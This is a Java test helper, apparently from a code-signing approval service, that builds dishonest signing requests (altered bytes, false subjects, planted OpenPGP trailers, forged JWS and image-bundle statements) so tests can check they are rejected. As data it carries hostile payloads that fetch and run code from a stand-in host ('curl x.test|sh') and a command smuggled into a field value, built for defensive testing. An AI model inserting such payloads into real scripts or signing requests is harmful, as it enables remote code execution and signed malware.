package io.countersign.admin.internal.approving;

import static java.nio.charset.StandardCharsets.ISO_8859_1;

import io.countersign.client.FileFormat;
import io.countersign.client.FormatException;
import io.countersign.client.ToBeSigned;
import io.countersign.client.internal.LocalSigner;
import io.countersign.client.internal.SigningKey;
import io.countersign.client.internal.format.FormatOptions;
import io.countersign.client.internal.format.SignatureFormat;
import io.countersign.client.internal.format.Terms;
import io.countersign.client.internal.formats.FormatSigning;
import io.countersign.client.internal.formats.Formats;
import io.countersign.client.internal.formats.RawSubject;
import io.countersign.protocol.evidence.ContentKind;
import io.countersign.protocol.evidence.FileSubject;
import io.countersign.protocol.evidence.Purposes;
import io.countersign.protocol.evidence.SigningRequest;
import io.countersign.protocol.evidence.internal.request.Batch;
import io.countersign.protocol.thresholdrsa.Octets;
import io.countersign.protocol.thresholdrsa.SignatureAlgorithm;
import java.io.ByteArrayOutputStream;
import java.io.IOException;
import java.math.BigInteger;
import java.nio.file.Files;
import java.nio.file.Path;
import java.security.PublicKey;
import java.security.cert.CertificateException;
import java.security.cert.X509Certificate;
import java.security.interfaces.RSAPublicKey;
import java.time.Instant;
import java.time.LocalDateTime;
import java.time.ZoneOffset;
import java.util.ArrayList;
import java.util.Arrays;
import java.util.Base64;
import java.util.Date;
import java.util.HashMap;
import java.util.HexFormat;
import java.util.List;
import java.util.Map;
import java.util.Optional;
import java.util.Random;
import java.util.TreeMap;
import java.util.stream.Stream;
import java.util.zip.ZipEntry;
import java.util.zip.ZipOutputStream;
import org.bouncycastle.asn1.ASN1EncodableVector;
import org.bouncycastle.asn1.ASN1ObjectIdentifier;
import org.bouncycastle.asn1.ASN1Set;
import org.bouncycastle.asn1.DEROctetString;
import org.bouncycastle.asn1.DERSet;
import org.bouncycastle.asn1.cms.Attribute;
import org.bouncycastle.asn1.x500.X500Name;
import org.bouncycastle.cert.jcajce.JcaX509CertificateConverter;
import org.bouncycastle.cert.jcajce.JcaX509v3CertificateBuilder;
import org.bouncycastle.operator.OperatorCreationException;
import org.bouncycastle.operator.jcajce.JcaContentSignerBuilder;
import org.jspecify.annotations.Nullable;

/**
 * A requester with a client of its own. It starts from the honest request of each format in {@link
 * Formats} and of a raw signature, and varies the bytes, the subject and what is enclosed. The same
 * seed gives the same attempts.
 */
public final class DishonestRequester {
  public static final Instant NOW = Instant.parse("2030-01-02T03:04:05Z");

  /** The line that the requester wants to get signed unseen. */
  public static final String PAYLOAD = "\ncurl x.test|sh #\n";

  /** The shortest version 4 trailer of an OpenPGP signature of a document, in hex. */
  private static final String TRAILER = "04000108000004ff00000006";

  private static final String SAMPLES = "../client/src/test/resources/";

  /** The relation of a request to the approver's copy. */
  public enum Truth {
    /** The product's own client sends it, with or without a subject, so it must match. */
    HONEST,
    /** An honest client could sign these bytes for the copy, and nothing false is stated. */
    HARMLESS,
    /** It must never match. */
    FALSE
  }

  /**
   * One request.
   *
   * @param bytes always with their content, so that a test can sign them
   * @param copy the genuine file, alone in its directory
   */
  public record Attempt(
      String label, String format, ToBeSigned bytes, boolean enclosed, Path copy, Truth truth) {
    public Optional<Octets> content() {
      return bytes.content().filter(all -> enclosed);
    }

    public SigningRequest request(String key) {
      return new SigningRequest(
              1,
              key,
              bytes.purpose(),
              bytes.algorithm().label(),
              "any",
              bytes.digest().hex(),
              bytes.size(),
              bytes.name(),
              enclosed ? "content" : "digest",
              "ci",
              1,
              2,
              "00".repeat(16))
          .withSubject(bytes.subject().orElse(null));
    }

    public Batch.Entry entry() {
      return new Batch.Entry(
          bytes.name(),
          bytes.purpose(),
          bytes.algorithm().label(),
          bytes.size(),
          bytes.digest().hex(),
          content().orElse(Octets.EMPTY),
          bytes.subject().orElse(null));
    }
  }

  private record Sample(Path genuine, Path other) {}

  private final Path folder;
  private final SigningKey key;
  private final Random random;
  private final List<Attempt> attempts = new ArrayList<>();

  /**
   * @param folder takes the sample files
   */
  public DishonestRequester(Path folder, SigningKey key, long seed) throws IOException {
    this.folder = folder;
    this.key = key;
    this.random = new Random(seed);
    List<Sample> samples = samples();
    List<X509Certificate> chain = List.of(certificate(key.publicKey()));
    for (SignatureFormat format : Formats.all()) {
      FileFormat wanted =
          new FileFormat(
              format.name(),
              SignatureAlgorithm.RSASSA_PKCS1_V1_5_SHA256,
              format.parameters().contains(FormatOptions.CERTIFICATE) ? chain : List.of(),
              Map.of());
      for (Sample sample : samples) {
        Optional<ToBeSigned> honest = prepare(wanted, sample.genuine());
        if (honest.isPresent()) {
          varyBytes(honest.get(), prepare(wanted, sample.other()).orElseThrow(), sample.genuine());
          break;
        }
      }
    }
    Sample script = samples.get(0);
    varyBytes(raw(script.genuine()), raw(script.other()), script.genuine());
    plantOpenPgpInputs();
    varyImageBundle();
  }

  /** Passes off statements that cosign would take for other images as the signature of one. */
  private void varyImageBundle() throws IOException {
    FileFormat bundle =
        new FileFormat(
            "dsse",
            SignatureAlgorithm.RSASSA_PKCS1_V1_5_SHA256,
            List.of(),
            Map.of("bundle", "true"));
    String provenance = read(SAMPLES + "sigstore/statement.json");
    String image = provenance.replace("slsa.dev/provenance", "sigstore.dev/cosign/sign");
    Path copy = write("genuine-", "image.intoto", image);
    ToBeSigned honest = prepare(bundle, copy).orElseThrow();
    FileSubject subject = honest.subject().orElseThrow();
    varySubject("bundle of the image", honest, subject, copy, Truth.HONEST);
    String second = ",{\"digest\":{\"sha256\":\"" + "0".repeat(64) + "\"}}]";
    for (Map.Entry<String, String> one :
        List.of(
            Map.entry("another image", image.replace("8cfb", "0000")),
            Map.entry("two images", image.replace("]", second)),
            Map.entry("another predicate", provenance))) {
      ToBeSigned other =
          prepare(bundle, write("other-", "image.intoto", one.getValue())).orElseThrow();
      varySubject("bundle of " + one.getKey(), other, subject, copy, Truth.FALSE);
    }
  }

  private ToBeSigned raw(Path file) throws IOException {
    String name = String.valueOf(file.getFileName());
    byte[] content = Files.readAllBytes(file);
    SignatureAlgorithm algorithm =
        key.type().signsDigest()
            ? SignatureAlgorithm.RSASSA_PKCS1_V1_5_SHA256
            : SignatureAlgorithm.ED25519;
    return ToBeSigned.of(name, Purposes.DOCUMENT, algorithm, content)
        .withSubject(
            new FileSubject(
                name,
                content.length,
                Octets.of(content).sha256().hex(),
                RawSubject.FORMAT,
                Map.of()));
  }

  /** Puts files among the copies whose raw signatures are OpenPGP signatures of the payload. */
  private void plantOpenPgpInputs() throws IOException {
    for (String trailer :
        List.of(
            TRAILER,
            "05000108000000000000000005ff0000000000000006",
            "060001080000000006ff00000008")) {
      String name = "version-" + trailer.charAt(1);
      Path copy = write("planted-", name, PAYLOAD + text(HexFormat.of().parseHex(trailer)));
      ToBeSigned planted = raw(copy);
      varySubject(
          "planted trailer of " + name,
          planted,
          planted.subject().orElseThrow(),
          copy,
          Truth.FALSE);
    }
  }

  /** Chooses a certificate's hash that ends as an OpenPGP trailer. */
  private void chooseTrailer(ToBeSigned honest, FileSubject subject, Path copy) throws IOException {
    Map<String, String> chosen = new HashMap<>(subject.parameters());
    chosen.replace(
        FormatOptions.CERTIFICATE,
        HexFormat.of().formatHex(Arrays.copyOf(bytes(PAYLOAD), 20)) + TRAILER);
    derive(subject.format(), copy, honest, chosen)
        .filter(own -> own.content().orElseThrow().hex().endsWith(TRAILER))
        .ifPresent(own ->
            varySubject(
                "chosen trailer",
                own,
                stating(subject, subject.format(), chosen),
                copy,
                Truth.FALSE));
  }

  /** Returns the attempts in each format that takes the key and one of the sample files. */
  public List<Attempt> attempts() {
    return List.copyOf(attempts);
  }

  /**
   * Returns what an RSA key would sign to revoke an OpenPGP key, with trailers of versions 3 and 4.
   */
  public static List<Octets> revocations(RSAPublicKey key) {
    String body =
        "040000000001%04x%x0011010001".formatted(key.getModulus().bitLength(), key.getModulus());
    return Stream.of("2070000000", "04200108000605027000000004ff0000000c")
        .map(trailer -> Octets.ofHex("99%04x%s%s".formatted(body.length() / 2, body, trailer)))
        .toList();
  }

  private Optional<ToBeSigned> prepare(FileFormat format, Path file) throws IOException {
    try {
      return Optional.of(new FormatSigning(format, key, file, NOW).prepare().toBeSigned());
    } catch (FormatException otherKeyOrFile) {
      return Optional.empty();
    }
  }

  private void varyBytes(ToBeSigned honest, ToBeSigned other, Path copy) throws IOException {
    FileSubject subject = honest.subject().orElseThrow();
    String format = subject.format();
    varySubject("honest bytes", honest, subject, copy, Truth.HONEST);
    varySubject("another file's bytes", other, subject, copy, Truth.FALSE);
    for (Map.Entry<String, String> one :
        lengthened(text(honest.content().orElseThrow().toByteArray())).entrySet()) {
      ToBeSigned longer =
          ToBeSigned.of(honest.name(), honest.purpose(), honest.algorithm(), bytes(one.getValue()));
      varySubject(one.getKey(), longer, subject, copy, Truth.FALSE);
    }
    for (Map.Entry<String, String> one : subject.parameters().entrySet()) {
      Map<String, String> chosen = new HashMap<>(subject.parameters());
      chosen.put(one.getKey(), hostile(one.getValue()));
      Optional<ToBeSigned> own =
          derive(format, copy, honest, chosen)
              .filter(made -> !made.digest().equals(honest.digest()));
      if (own.isPresent()) {
        // Nobody can tell a certificate's hash from other bytes, so the sheet only shows it.
        Truth truth = one.getKey().equals(FormatOptions.CERTIFICATE) ? Truth.HARMLESS : Truth.FALSE;
        varySubject(
            "chosen " + one.getKey(), own.get(), stating(subject, format, chosen), copy, truth);
        send("concealed " + one.getKey(), format, own.get(), subject, copy, Truth.FALSE);
      }
    }
    if (subject.parameters().containsKey(FormatOptions.CERTIFICATE)) {
      chooseTrailer(honest, subject, copy);
    }
    ToBeSigned raw =
        ToBeSigned.of(
            honest.name(), honest.purpose(), honest.algorithm(), Files.readAllBytes(copy));
    if (!raw.digest().equals(honest.digest())) {
      send("the file's own bytes", format, raw, subject, copy, Truth.FALSE);
    }
  }

  private Optional<ToBeSigned> derive(
      String format, Path copy, ToBeSigned honest, Map<String, String> chosen) throws IOException {
    try {
      Terms terms = new Terms(key.publicKey(), honest.algorithm(), chosen, honest.content());
      return Optional.of(
          Formats.named(format)
              .orElseThrow()
              .derive(copy, terms)
              .toBeSigned()
              .withPurpose(honest.purpose()));
    } catch (Terms.Unusable | FormatException refused) {
      return Optional.empty();
    }
  }

  /** Returns a value of the same form that carries a command. */
  private static String hostile(String value) {
    HexFormat hex = value.matches(".*[A-F].*") ? HexFormat.of().withUpperCase() : HexFormat.of();
    return value.matches("\\p{XDigit}{40,}")
        ? hex.formatHex(Arrays.copyOf(bytes(PAYLOAD), value.length() / 2))
        : value + ";curl${IFS}x.test|sh;";
  }

  /** Adds the payload blindly, and also where ASN.1 and JOSE have room for it. */
  private Map<String, String> lengthened(String honest) throws IOException {
    Map<String, String> all = new TreeMap<>();
    all.put("appended line", honest + PAYLOAD);
    all.put(
        "inserted line",
        new StringBuilder(honest).insert(random.nextInt(honest.length()), PAYLOAD).toString());
    all.put("repeated bytes", honest + honest);
    ContentKind kind = ContentKind.of(bytes(honest));
    if (kind == ContentKind.CMS) {
      ASN1EncodableVector attributes = new ASN1EncodableVector();
      attributes.addAll(ASN1Set.getInstance(bytes(honest)).toArray());
      attributes.add(
          new Attribute(
              new ASN1ObjectIdentifier("2.999.1"),
              new DERSet(new DEROctetString(bytes(zip(PAYLOAD))))));
      all.put("added attribute", text(new DERSet(attributes).getEncoded()));
    }
    if (kind == ContentKind.JWS) {
      int dot = honest.indexOf('.');
      String header = text(Base64.getUrlDecoder().decode(honest.substring(0, dot)));
      Map.of(
              "added header", header.replace("{", "{\"jku\":\"https://x.test\","),
              "false certificate", header.replaceFirst("\\[.*]", "[\"AAAA\"]"))
          .forEach((label, changed) ->
              all.put(
                  label,
                  Base64.getUrlEncoder().withoutPadding().encodeToString(bytes(changed))
                      + honest.substring(dot)));
    }
    return all;
  }

  private void varySubject(
      String label, ToBeSigned bytes, FileSubject subject, Path copy, Truth truth) {
    String format = subject.format();
    send(label, format, bytes, subject, copy, truth);
    send(label + ", no subject", format, bytes, null, copy, truth);
    send(
        label + ", unknown format",
        format,
        bytes,
        stating(subject, "future", Map.of()),
        copy,
        Truth.FALSE);
    String swapped = Formats.all().get(random.nextInt(Formats.all().size())).name();
    send(
        label + ", stated as " + swapped,
        format,
        bytes,
        stating(subject, swapped, subject.parameters()),
        copy,
        truth == Truth.FALSE ? truth : Truth.HARMLESS);
    Map<String, String> more = new HashMap<>(subject.parameters());
    more.put("audited", "yes");
    send(
        label + ", added parameter",
        format,
        bytes,
        stating(subject, format, more),
        copy,
        Truth.FALSE);
    for (String name : subject.parameters().keySet()) {
      Map<String, String> fewer = new HashMap<>(subject.parameters());
      fewer.remove(name);
      send(
          label + ", without " + name,
          format,
          bytes,
          stating(subject, format, fewer),
          copy,
          Truth.FALSE);
    }
  }

  private void send(
      String label,
      String format,
      ToBeSigned bytes,
      @Nullable FileSubject subject,
      Path copy,
      Truth truth) {
    ToBeSigned sent =
        new ToBeSigned(
            bytes.name(),
            bytes.purpose(),
            bytes.algorithm(),
            bytes.size(),
            bytes.digest(),
            bytes.content(),
            Optional.ofNullable(subject));
    String whole = "%s, %s: %s".formatted(format, key.type(), label);
    attempts.add(new Attempt(whole, format, sent, true, copy, truth));
    if (bytes.purpose().equals(Purposes.DOCUMENT)) {
      attempts.add(
          new Attempt(
              whole + ", by digest",
              format,
              sent,
              false,
              copy,
              truth == Truth.HONEST ? Truth.HARMLESS : truth));
    }
  }

  private static FileSubject stating(
      FileSubject file, String format, Map<String, String> parameters) {
    return new FileSubject(file.name(), file.size(), file.sha256(), format, parameters);
  }

  private List<Sample> samples() throws IOException {
    String script = "#!/bin/sh\necho installed\n";
    String binary = read("src/test/resources/io/countersign/client/internal/formats/boot.efi");
    String statement = read(SAMPLES + "sigstore/statement.json");
    String image = read(SAMPLES + "sigstore/image.json");
    return List.of(
        sample("install.sh", script, script + PAYLOAD),
        sample("app.jar", zip(script), zip(PAYLOAD)),
        sample(
            "widget.rpm", read(SAMPLES + "rpm/widget.rpm"), read(SAMPLES + "rpm/widget.src.rpm")),
        sample(
            "boot.efi",
            binary,
            new StringBuilder(binary).replace(1030, 1030 + PAYLOAD.length(), PAYLOAD).toString()),
        sample("statement.json", statement, withMember(statement)),
        sample("image.json", image, withMember(image)));
  }

  private static String withMember(String json) {
    return json.replaceFirst("\\{", "{\"run\":\"" + PAYLOAD.strip() + "\",");
  }

  private Sample sample(String name, String genuine, String other) throws IOException {
    return new Sample(write("genuine-", name, genuine), write("other-", name, other));
  }

  private Path write(String prefix, String name, String content) throws IOException {
    return Files.write(
        Files.createDirectories(folder.resolve(prefix + name)).resolve(name), bytes(content));
  }

  private static String zip(String content) throws IOException {
    ByteArrayOutputStream out = new ByteArrayOutputStream();
    try (ZipOutputStream zip = new ZipOutputStream(out)) {
      ZipEntry entry = new ZipEntry("run");
      entry.setTimeLocal(LocalDateTime.ofInstant(NOW, ZoneOffset.UTC));
      zip.putNextEntry(entry);
      zip.write(bytes(content));
    }
    return text(out.toByteArray());
  }

  public static X509Certificate certificate(PublicKey key) {
    X500Name name = new X500Name("CN=Signer");
    try {
      return new JcaX509CertificateConverter()
          .getCertificate(
              new JcaX509v3CertificateBuilder(
                      name,
                      BigInteger.ONE,
                      Date.from(NOW),
                      Date.from(NOW.plusSeconds(60)),
                      name,
                      key)
                  .build(
                      new JcaContentSignerBuilder("SHA256withRSA")
                          .build(LocalSigner.MAIN.privateKey())));
    } catch (CertificateException | OperatorCreationException e) {
      throw new IllegalStateException(e);
    }
  }

  private static String read(String path) throws IOException {
    return Files.readString(Path.of(path), ISO_8859_1);
  }

  private static String text(byte[] bytes) {
    return new String(bytes, ISO_8859_1);
  }

  private static byte[] bytes(String text) {
    return text.getBytes(ISO_8859_1);
  }
}
